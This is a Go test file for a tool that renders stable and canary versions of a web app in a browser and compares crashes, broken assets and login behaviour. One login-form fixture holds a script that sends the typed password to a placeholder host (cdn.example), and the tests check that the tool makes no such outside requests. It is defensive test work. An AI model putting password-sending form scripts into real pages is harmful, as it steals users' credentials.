package rehearsal

import (
	"bytes"
	"context"
	"encoding/json"
	"fmt"
	"image/jpeg"
	"maps"
	"net"
	"net/http"
	"net/http/httptest"
	"net/url"
	"regexp"
	"slices"
	"strings"
	"testing"

	"google.golang.org/grpc/test/bufconn"

	"github.com/dodona-project/dodona/internal/browser"
	"github.com/dodona-project/dodona/internal/browser/browsertest"
	"github.com/dodona-project/dodona/internal/rehearsal/fetch"
	donav1 "github.com/dodona-project/dodona/proto/dona/v1"
	pluginv1 "github.com/dodona-project/dodona/proto/plugin/v1"
)

const (
	frame    = `<!doctype html><link rel=stylesheet href=/style.css><body><main></main>`
	showText = `document.querySelector("main").textContent = "Fresh bread. ".repeat(30);`
	picture  = `<svg xmlns="http://www.w3.org/2000/svg" width="9" height="9"/>`
)

func htmlWith(markup string, headers ...string) http.HandlerFunc {
	return respond("text/html", frame+markup+`<script src=/app.js></script>`, headers...)
}

// scripted returns a site whose content comes from a script.
func scripted(changes site) site {
	s := site{
		"/":          htmlWith(`<img src=/logo.svg>`),
		"/app.js":    moduleWith(showText + `fetch("/api/cart")`),
		"/style.css": respond("text/css", "main{color:red}"),
		"/logo.svg":  respond("image/svg+xml", picture),
		"/api/cart":  respond(jsonType, "[1]"),
	}
	maps.Copy(s, changes)
	return s
}

func runs(source string) site { return site{"/app.js": moduleWith(source)} }

// A cdn serves one script without a network, and records its requests in a trial.
type cdn struct{ *trial }

func (c cdn) RoundTrip(r *http.Request) (*http.Response, error) {
	c.mu.Lock()
	defer c.mu.Unlock()
	r.Host = r.URL.Host
	c.requests = append(c.requests, r)
	if r.Host != "cdn.example" {
		return nil, net.UnknownNetworkError(r.Host)
	}
	w := httptest.NewRecorder()
	moduleWith("function show() {"+showText+"}")(w, r)
	return w.Result(), nil
}

// InBrowser prepares a trial of the page / in real time.
func (tr *trial) inBrowser(t *testing.T, b browser.Browser) (Options, *pluginv1.EvaluateRequest) {
	if tr.input == nil {
		tr.input = &pluginv1.Rehearsal{}
	}
	tr.input.Explore, tr.input.Pages = "browser", []*donav1.Page{{Url: "https://example.com/", Listed: true}}
	tr.input.Accepted = []string{"slow"} // the machine may be busy
	listeners := map[string]*bufconn.Listener{"v1:80": tr.serve(t, tr.stable), "v2:80": tr.serve(t, tr.canary)}
	transport := fetch.NewTransport(func(ctx context.Context, _, address string) (net.Conn, error) {
		return listeners[address].DialContext(ctx)
	})
	return Options{Transport: transport, Browser: b, Public: cdn{tr}, Secret: testPassword, Pictures: 1, PictureWidth: 400},
		&pluginv1.EvaluateRequest{StableVariant: "v1", CanaryVariant: "v2", StableAddresses: []string{"v1:80"}, CanaryAddresses: []string{"v2:80"}, Rehearsal: tr.input}
}

func (tr *trial) runInBrowser(t *testing.T, b browser.Browser) *pluginv1.EvaluateReply {
	o, req := tr.inBrowser(t, b)
	return Run(t.Context(), o, req).Reply
}

// Each case makes only the first attempts, because a confirmation takes 15 s.
func TestRenderedPages(t *testing.T) {
	b := browsertest.Start(t)
	t.Parallel()
	untidy := func(name string) site {
		return site{
			"/": htmlWith(`<img src=/dead.png><script src=https://cdn.example/lib.js></script><script async src=https://ads.example/a.js></script>`),
			"/app.js": moduleWith(`show(); document.body.append(Math.random()); alert(1); confirm(2); new WebSocket("wss://example.com/live");
				new EventSource("/events"); setInterval(() => fetch("/api/cart?" + Date.now()), 100); fetch("/wait"); ` + name + `()`),
			"/wait": func(_ http.ResponseWriter, r *http.Request) { <-r.Context().Done() },
		}
	}
	overlay := linksTo("/", "/", "/") + `<img src=/logo.svg><div style="position: fixed; inset: 0">`
	afterCall := func(call, then string) site {
		return site{"/app.js": moduleWith(`document.body.append("Loading"); fetch(` + call + `).then(() => {` + then + `})`), "/api/auth/verify": status(200)}
	}
	query := afterCall(`"/graphql", {method: "POST", body: '{"query": "{a}"}'}`, showText)
	localAPI := afterCall(`"http://localhost:9/cart"`, showText)
	analytics := runs(showText + `fetch("/collect", {method: "POST"})`)
	sections := strings.Repeat("<section style='min-height: 3000px'>"+filler+"</section>", 10)
	styled := func(markup, style string) site {
		return site{"/": htmlWith("<img src=/logo.svg>" + markup + "<style>" + style + "</style>")}
	}
	const logged = `console.error(new TypeError("no price"));`
	const list = `fetch("/api/cart").then(r => r.json()).then(items => document.body.append("items: " + items));`
	for _, c := range []struct {
		name           string
		stable, canary site
		want           string
	}{
		{"exception", nil, runs(showText + "null.price"), "exception: throws TypeError: Cannot read"},
		{"rejection", nil, runs(showText + `Promise.reject(new Error("\x1b[2Jno key"))`), `exception: throws Error:  \[2Jno key`},
		{"caught and reported", nil, runs(`console.error("no key"); fetch("/log", {method: "POST"}); document.body.append("Sorry")`), "empty: shows only 5 bytes"},
		{"wrong API path", nil, runs(showText + `fetch("/undefined/cart")`), "asset: loads /undefined/cart, which returns 404"},
		{"API on localhost", nil, runs(showText + `fetch("http://localhost:9/cart")`), "asset: .*own machine"},
		{"empty API", runs(showText + list), site{"/app.js": moduleWith(showText + list), "/api/cart": respond(jsonType, "[]")}, "empty: loads /api/cart"},
		{"image", nil, site{"/logo.svg": nil}, "asset: loads /logo.svg"},
		{"integrity", nil, site{"/": respond("text/html", frame+filler+`<script src=/app.js integrity=sha256-AAAA></script>`)}, "asset: .*rejects"},
		{"policy", nil, site{"/": htmlWith(filler, "Content-Security-Policy", "script-src 'none'")}, `asset: .*blocks \(csp`},
		{"mixed content", nil, site{"/": htmlWith("<script src=http://example.com/menu.js></script>")}, "asset: .*mixed-content"},
		{"no rules", nil, site{"/style.css": respond("text/css", "Fatal error")}, "asset: .*no style rules"},
		{"script redirects", nil, runs(showText + `location = "http://localhost:9/"`), "redirect: redirects to http://localhost:9"},
		{"password", nil, runs(`document.body.innerHTML = "<input type=password>" + "Sign in. ".repeat(30)`), "denied: asks for a password"},
		{"loading screen", nil, site{"/": htmlWith(overlay + "Loading</div>")}, "empty: has a layer"},
		{"needs a write", nil, runs(`fetch("/graphql", {method: "POST"}).then(() => {` + showText + `})`), string(withheld)},
		{"needs an unreachable CDN", nil, site{"/": htmlWith("<script src=https://down.example/a.js></script>"), "/app.js": moduleWith("show()")}, string(withheld)},
		{"both need a write", query, query, string(withheld)},
		{"both need a local API", localAPI, localAPI, string(withheld)},
		{"after a call with an action word", afterCall(`"/api/auth/verify"`, showText), afterCall(`"/api/auth/verify"`, showText+"null.price"), "exception: throws TypeError"},
		{"caught by a framework", styled("<button>Buy</button>", ""), runs(showText + logged), "exception: loses content after TypeError: no price"},
		{"links to one missing page", site{"/": htmlWith(linksTo("/a", "/b", "/c")), "*": document(filler)}, site{"/": htmlWith(linksTo("/d", "/d", "/d"))}, "not-found: has dead links"},
		{"transparent", nil, styled("", "body{opacity:0}"), "empty: shows a blank window"},

		{"harmless logged error", nil, runs(showText + logged), "works"},
		{"analytics", analytics, analytics, "works"},
		{"slow fade-in", nil, styled("", "@keyframes in{from{opacity:0}} body{animation: in 1s 9s both}"), "works"},
		{"skipped sections", styled(sections, ""), styled(sections, "section{content-visibility:auto}"), "works"},
		{"untidy", untidy("oldName"), untidy("newName"), "works"},
		{"new cookie banner", nil, site{"/": htmlWith(overlay + "<p><button>Accept</button></div>")}, "works"},
		{"late content", site{"/": pageWith("")}, runs("setTimeout(() => {" + showText + "}, 1200)"), "works"},
		{"shadow root", nil, runs(`document.querySelector("main").attachShadow({mode: "open"}).innerHTML = "<p>" + "Bread. ".repeat(50)`), "works"},
		{"new login box, worker and optional calls", nil, site{
			"/":       htmlWith(`<img src=/logo.svg><img src=/dead.png><input type=password>`),
			"/app.js": moduleWith(showText + `fetch("/api/cart"); fetch("/api/me"); fetch("/en-US.json"); navigator.serviceWorker.register("/sw.js")`),
			"/api/me": status(401),
		}, "works"},
	} {
		t.Run(c.name, func(t *testing.T) {
			tr := &trial{stable: scripted(c.stable), canary: scripted(c.canary)}
			r := newRun(tr.inBrowser(t, b))
			r.explorer.Stop = func() { t.Fatal(r.explorer.Err) }
			first := &probe{page: r.ledger.pages[0], endpoint: "v2:80"}
			r.confirmation.attempt(t.Context(), first)
			if first.loss != nil && c.want == "works" {
				r.confirmation.attempt(t.Context(), first)
			}
			got := string(first.page.cause)
			switch {
			case first.page.outcome == works && first.page.Reference.IsRendered():
				got = "works"
			case first.loss != nil:
				got = first.loss.Symptom + ": " + first.loss.What
			}
			if !regexp.MustCompile("^" + c.want).MatchString(got) {
				t.Errorf("got %q with the notes %v, want %q", got, r.ledger.allNotes(), c.want)
			}
		})
	}
}

func TestConsoleErrorIsANote(t *testing.T) {
	b := browsertest.Start(t)
	t.Parallel()
	logs := func(arguments string) site { return runs(showText + "console.error(" + arguments + ")") }
	crowded := logs(`"no key"`)
	crowded["/"] = htmlWith(`<p class=error>Sorry</p><img src=/logo.svg>` + linksTo("/typo"))
	crowded["/robots.txt"] = status(500)
	for _, c := range []struct {
		name           string
		stable, canary site
		want           string
	}{
		{"caught exception", nil, logs(`"Cannot start", new TypeError("no price")`), "GET / on v2 throws TypeError: no price"},
		{"text", nil, logs(`"Cannot start:", 42, "\x1b[2J"`), "GET / on v2 logs Cannot start: 42  [2J"},
		{"after other notes", site{"/robots.txt": status(500)}, crowded, "GET / on v2 logs no key"},
		{"old error", logs(`"no key for build 17"`), logs(`"no key for build 18"`), ""},
		{"after a withheld request", nil, runs(showText + `fetch("/seen", {method: "POST"}).catch(console.error)`), ""},
	} {
		t.Run(c.name, func(t *testing.T) {
			reply := (&trial{stable: scripted(c.stable), canary: scripted(c.canary)}).runInBrowser(t, b)
			expect(t, reply, pass, "^no difference on 1 page")
			if got := ConsoleError(reply.Detail); got != c.want || strings.Count(reply.Detail, "no price") > 1 {
				t.Errorf("got %q from %q, want %q", got, reply.Detail, c.want)
			}
		})
	}
}

// A busyBrowser requests a page and its script, and then reports what it is told to.
type busyBrowser struct{ shows browser.Page }

func (b busyBrowser) NewTab() (browser.Tab, error) { return b, nil }

func (busyBrowser) Close() {}

func (b busyBrowser) Open(v browser.Visit) (*browser.Page, error) {
	page, err := url.Parse(v.URL)
	if err != nil {
		return &b.shows, err
	}
	v.Handler(context.Background(), &browser.Request{Kind: browser.Document, Method: http.MethodGet, URL: page, Header: http.Header{}})
	script := page.ResolveReference(&url.URL{Path: "/app.js"})
	v.Handler(context.Background(), &browser.Request{Kind: browser.Script, Method: http.MethodGet, URL: script, Header: http.Header{}})
	return &b.shows, nil
}

func TestPageThatTheBrowserGivesUpOn(t *testing.T) {
	unresponsive := browser.Page{Events: browser.Events{Crash: "does not respond in a browser"}}
	unfinished := func(text string) browser.Page {
		return browser.Page{Text: text, Events: browser.Events{Unfinished: true}}
	}
	lateScript, withText := site{"/app.js": hang}, site{"/": htmlWith(filler)}
	for name, c := range map[string]struct {
		shows          browser.Page
		stable, canary site
		hasProblem     bool
	}{
		"no response":           {unresponsive, nil, nil, true},
		"still loading":         {unfinished("Loading"), nil, nil, true},
		"script times out":      {browser.Page{Text: "Loading"}, lateScript, lateScript, true},
		"loading with its text": {unfinished(filler), nil, nil, false},
		"text in the markup":    {unresponsive, withText, withText, false},
		"fix":                   {unresponsive, site{"/": status(500)}, nil, false},
	} {
		inBothModes(t, name, func(t *testing.T, newTrial func(stable, canary site) *trial) {
			tr := newTrial(nil, nil)
			tr.stable, tr.canary, tr.options.Browser = scripted(c.stable), scripted(c.canary), busyBrowser{c.shows}
			tr.input.Explore, tr.input.Exclude = "browser", []string{"/about", "/api"}
			reply := tr.run(t)
			if reply.Verdict != pass || c.hasProblem && reply.Value != 1 {
				t.Errorf("a rollout would not continue as usual: %v, %v: %s", reply.Verdict, reply.Value, reply.Detail)
			}
			if got := tr.result.LoadProblem; strings.Contains(got, "/ did not load in the browser") != c.hasProblem {
				t.Errorf("got the problem %q, with %s", got, reply.Detail)
			}
		})
	}
}

func TestBrowserFindsLinkedFault(t *testing.T) {
	b := browsertest.Start(t)
	t.Parallel()
	links := showText + `document.body.insertAdjacentHTML("beforeend", "<a href=#/products>Products</a>");`
	tr := &trial{stable: scripted(runs(links)), canary: scripted(runs(links + "if (location.hash) null.price"))}
	reply := tr.runInBrowser(t, b)
	expect(t, reply, breach, "^GET /#/products on v2 throws TypeError: .*; it works on v1$", "exception:GET /products")
	var evidence struct {
		Pictures struct{ Stable, Canary []byte }
	}
	if err := json.Unmarshal(reply.Evidence, &evidence); err != nil {
		t.Fatal(err)
	}
	for _, data := range [][]byte{evidence.Pictures.Stable, evidence.Pictures.Canary} {
		if size, err := jpeg.DecodeConfig(bytes.NewReader(data)); err != nil || size.Width != 400 {
			t.Errorf("a picture is %d wide: %v", size.Width, err)
		}
	}

	// A browser that stops during a page gives no verdict.
	tr.canary["/api/stop"] = func(http.ResponseWriter, *http.Request) { b.Close() }
	tr.canary["/app.js"] = moduleWith(`fetch("/api/stop")`)
	expect(t, tr.runInBrowser(t, b), missing, "the browser has crashed")
}

func TestBrowserOpensChangedPagesAndOneOfEachKind(t *testing.T) {
	b := browsertest.Start(t)
	t.Parallel()
	version := func(last string) site {
		return manual(site{"/docs/k": document(filler + linksTo("/blog/2026/a", "/blog/2026/b")), "/docs/l": document(filler + last), "*": document(filler)})
	}
	tr := &trial{stable: version(""), canary: version("<p>New<script>fetch('/seen', {method: 'POST'}).catch(() => null.price)</script>")}
	o, req := tr.inBrowser(t, b)
	o.BothVersions, o.Unpaced = true, true
	result := Run(t.Context(), o, req)
	expect(t, result.Reply, pass, "note: GET /docs/l on v2 throws TypeError.*15 of 15")
	opened := tr.requested(func(r *http.Request) bool {
		return strings.Contains(r.UserAgent(), "Chrome") && r.Header.Get("Sec-Fetch-Dest") == "document"
	})
	if want := []string{"/", "/blog/2026/a", "/docs/a", "/docs/l"}; !slices.Equal(opened, want) {
		t.Errorf("opened %q, want %q", opened, want)
	}
	order := func(path, agent string) int {
		return slices.IndexFunc(tr.requests, func(r *http.Request) bool { return r.URL.Path == path && strings.Contains(r.UserAgent(), agent) })
	}
	if order("/docs/a", "Chrome") < order("/blog/2026/b", "") {
		t.Error("the browser opened a linked page before the crawl had ended")
	}
	if len(result.Changed) != 1 || result.Changed[0].Canary == nil || result.FirstPage.Stable == nil {
		t.Errorf("got %d changes, or pictures are missing", len(result.Changed))
	}
}

// An office is an application with a login form, and one session for each user across its versions.
type office struct {
	trial
	logins []string // the version of each attempt
}

// restless is a private page that tries every way to cause a request.
const restless = `<a href=/drafts/new id=link>New</a><link rel=prefetch href=/drafts/prefetched><img src=/jobs/a.png><img src=/logout><img src=/index.php?do=delete>
	<form id=post method=post action=/posted></form><form id=get action=/searched></form><img src=https://ads.example/pixel.gif>
	<script>
	fetch("/saved", {method: "PUT"}); fetch("/jobs/nightly"); fetch("/drafts/routed", {headers: {"Next-Router-Prefetch": "1"}});
	fetch("https://ads.example/data"); navigator.sendBeacon("/beacon"); window.open("/popup");
	onload = () => { post.submit(); setTimeout(() => get.submit(), 50); setTimeout(() => link.click(), 100) };
	</script>`

func (o *office) version(name, password string, orders http.HandlerFunc) site {
	session := func() string {
		o.mu.Lock()
		defer o.mu.Unlock()
		return fmt.Sprint(len(o.logins))
	}
	private := func(next http.HandlerFunc) http.HandlerFunc {
		return func(w http.ResponseWriter, r *http.Request) {
			if c, err := r.Cookie("session"); err != nil || c.Value != session() {
				redirect("/login")(w, r)
				return
			}
			next(w, r)
		}
	}
	form := pageWith(`<input name=search><form method=post><input name=user><input name=password type=password><button>Enter</button></form>
		<script>onsubmit = (e) => import("https://cdn.example/?" + encodeURIComponent(e.target.password.value))</script>`)
	return scripted(site{
		"/": private(htmlWith(restless)), "/orders": private(orders), "/robots.txt": status(404), "/sitemap.xml": status(404),
		"/login": func(w http.ResponseWriter, r *http.Request) {
			if r.Method == http.MethodPost {
				o.mu.Lock()
				o.logins = append(o.logins, name)
				o.mu.Unlock()
			}
			if r.FormValue("user") != "tester" || r.FormValue("password") != password {
				form(w, r)
				return
			}
			http.SetCookie(w, &http.Cookie{Name: "session", Value: session(), Secure: true, HttpOnly: true})
			redirect("/")(w, r)
		},
	})
}

func TestLoginWithForm(t *testing.T) {
	browsertest.Program(t)
	t.Parallel()
	orders := htmlWith("confidential")
	for _, c := range []struct {
		name, stablePassword, canaryPassword string
		orders                               http.HandlerFunc
		verdict                              donav1.Verdict
		detail, difference, logins           string
	}{
		{"healthy", testPassword, testPassword, orders, pass, "no difference on 3 pages", "", "^v1 v2"},
		{"broken page", testPassword, testPassword, htmlWith("<script>confidential()</script>"), breach, `GET /orders \(logged in\) on v2 throws an exception`, "exception:GET /orders", "^v1 v2"},
		{"broken login", testPassword, "other", orders, breach, `follows the login at /login on v2 rejects the test account`, "denied:GET /login", "^v1 v2( v2)? v1( v2)?$"},
		{"wrong password", "other", "other", orders, pass, "v1 rejects the account", "", "^v1$"},
	} {
		t.Run(c.name, func(t *testing.T) {
			o := &office{}
			o.stable, o.canary = o.version("v1", c.stablePassword, orders), o.version("v2", c.canaryPassword, c.orders)
			o.input = &pluginv1.Rehearsal{Login: &donav1.ExploreLogin{Page: "/login", User: "tester"}, LoginPaths: []string{"/orders"}, Exclude: []string{"/jobs"}}
			reply := o.runInBrowser(t, browsertest.Start(t))
			expect(t, reply, c.verdict, c.detail, slices.DeleteFunc([]string{c.difference}, func(s string) bool { return s == "" })...)
			if regexp.MustCompile("confidential|horse|pictures").Match(reply.Evidence) {
				t.Errorf("the evidence has private content: %s", reply.Evidence)
			}
			unexpected := o.requested(func(r *http.Request) bool {
				isWrite := r.Method != http.MethodGet && r.URL.Path != "/login"
				return isWrite || r.Host != "example.com" || o.stable[r.URL.Path] == nil
			})
			if len(unexpected) > 0 {
				t.Errorf("requested %q", unexpected)
			}
			if logins := strings.Join(o.logins, " "); !regexp.MustCompile(c.logins).MatchString(logins) {
				t.Errorf("logged in to %s, want %s", logins, c.logins)
			}
		})
	}
}

func TestLoginSubmitsNoInstaller(t *testing.T) {
	b := browsertest.Start(t)
	t.Parallel()
	const account = `<form method=post><input name=user><input name=password type=password><button>Install</button>`
	for _, s := range []site{
		{"/login": redirect("/install"), "/install": pageWith(account)},
		{"/login": pageWith(account + "<input name=title><input type=email>")},
	} {
		tr := &trial{stable: s, canary: s, input: &pluginv1.Rehearsal{Login: &donav1.ExploreLogin{Page: "/login", User: "tester"}}}
		r := newRun(tr.inBrowser(t, b))
		r.login.compare(t.Context())
		if posted := tr.requested(func(r *http.Request) bool { return r.Method != http.MethodGet }); len(posted) > 0 || r.login.problem == "" {
			t.Errorf("posted to %q, with the problem %q", posted, r.login.problem)
		}
	}
}
